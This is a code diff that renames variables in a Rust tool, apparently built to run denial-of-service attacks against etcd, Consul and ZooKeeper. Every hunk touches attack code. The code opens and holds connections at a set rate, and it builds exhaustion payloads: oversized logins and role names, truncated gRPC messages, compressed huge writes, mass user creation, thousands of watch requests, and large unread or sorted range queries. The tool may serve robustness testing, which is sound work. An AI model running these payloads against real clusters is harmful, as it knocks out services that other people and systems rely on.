@@ -37,9 +37,9 @@ const HOLD_SECONDS: u32 = 10;
 impl Attack {
     /// Runs the attack until `deadline`. Returns the number of connections opened and the number of bytes sent.
     pub fn run(&self, addr: SocketAddr, deadline: Instant) -> (u32, usize) {
-        let (mut open_streams, mut count, mut sent_bytes) = (VecDeque::new(), 0, 0);
+        let (mut open_streams, mut connection_count, mut sent_bytes) = (VecDeque::new(), 0, 0);
         while Instant::now() < deadline {
-            let next_at = Instant::now() + Duration::from_secs(1) / self.rate;
+            let next_connect_at = Instant::now() + Duration::from_secs(1) / self.rate;
             let stream = match self.door {
                 "zk" => ZkClient::connect(addr).map(|client| client.socket.stream().try_clone().unwrap()),
                 _ => TcpStream::connect_timeout(&addr, Duration::from_secs(1)).ok(),
@@ -49,14 +49,14 @@ impl Attack {
                 let is_sent = |part: &&[u8]| Instant::now() < deadline && stream.write_all(part).is_ok();
                 sent_bytes += self.bytes.chunks(64 << 10).take_while(is_sent).map(<[u8]>::len).sum::<usize>();
                 open_streams.push_back(stream);
-                count += 1;
-                if count > self.rate * HOLD_SECONDS {
+                connection_count += 1;
+                if connection_count > self.rate * HOLD_SECONDS {
                     open_streams.pop_front();
                 }
             }
-            std::thread::sleep(next_at.saturating_duration_since(Instant::now()));
+            std::thread::sleep(next_connect_at.saturating_duration_since(Instant::now()));
         }
-        (count, sent_bytes)
+        (connection_count, sent_bytes)
     }
 }
 
@@ -120,12 +120,12 @@ type AttackSpecs = Vec<(&'static str, u32, Vec<u8>)>;
 
 fn etcd_attacks(token: &[u8]) -> AttackSpecs {
     let huge_value = vec![b'x'; (2 << 20) - 16];
-    let unfinished = streams(b"", PUT, 60, |grpc, out, stream| {
+    let unfinished_messages = streams(b"", PUT, 60, |grpc, out, stream| {
         grpc.write_message(out, stream, &vec![0; (2 << 20) - 5], false);
         out.truncate(out.len() - frame::HEADER_BYTES - frame::SIZE_MAX);
     });
     let watch = encode_pair(&encode_pair(&[b'w'; 1000], b""), b"");
-    let watches = streams(token, "/etcdserverpb.Watch/Watch", 1, |grpc, out, stream| {
+    let watch_requests = streams(token, "/etcdserverpb.Watch/Watch", 1, |grpc, out, stream| {
         (0..10_000).for_each(|_| grpc.write_message(out, stream, &watch, false));
     });
     let (key, range_end, sort_target) = ("big/".into(), "big0".into(), SortTarget::Mod.into());
@@ -134,10 +134,10 @@ fn etcd_attacks(token: &[u8]) -> AttackSpecs {
     vec![
         ("huge login", 5, compressed_calls(b"", LOGIN, 1, &encode_pair(&huge_value, b""))),
         ("long role name", 5, calls(token, "/etcdserverpb.Auth/RoleAdd", 1, &encode_pair(&huge_value[..33_000], b""))),
-        ("unfinished messages", 1, unfinished),
+        ("unfinished messages", 1, unfinished_messages),
         ("gzip", 1, compressed_calls(b"", PUT, 400, &encode_pair(b"k", &huge_value))),
         ("new users", 1, calls(b"", USER_ADD, 1000, &encode_pair(b"user", b"password"))),
-        ("etcd watches", 1, watches),
+        ("etcd watches", 1, watch_requests),
         ("unread ranges", 1, calls(token, RANGE, 1000, &encode_pair(b"big/0", b""))),
         ("sorted ranges", 1, calls(token, RANGE, 24, &sorted_range)),
     ]
@@ -169,10 +169,10 @@ fn consul_attacks() -> AttackSpecs {
 fn zookeeper_attacks() -> AttackSpecs {
     let int_max = i32::MAX.to_be_bytes();
     let removal = multi([(op::REMOVE_RECURSIVE, record("/many", &int_max)), (op::CHECK, record("/none", &int_max))]);
-    let watch = |n| zk_request(op::EXISTS, &record(&format!("/{n:04000}"), &[1]));
+    let watch_request = |n| zk_request(op::EXISTS, &record(&format!("/{n:04000}"), &[1]));
     vec![
         ("failing removal", 2, zk_request(op::MULTI, &removal)),
-        ("zk watches", 1, (0..5000).flat_map(watch).collect()),
+        ("zk watches", 1, (0..5000).flat_map(watch_request).collect()),
         ("unread znodes", 1, zk_request(op::GET_DATA, &record("/big", &[0])).repeat(1000)),
     ]
 }
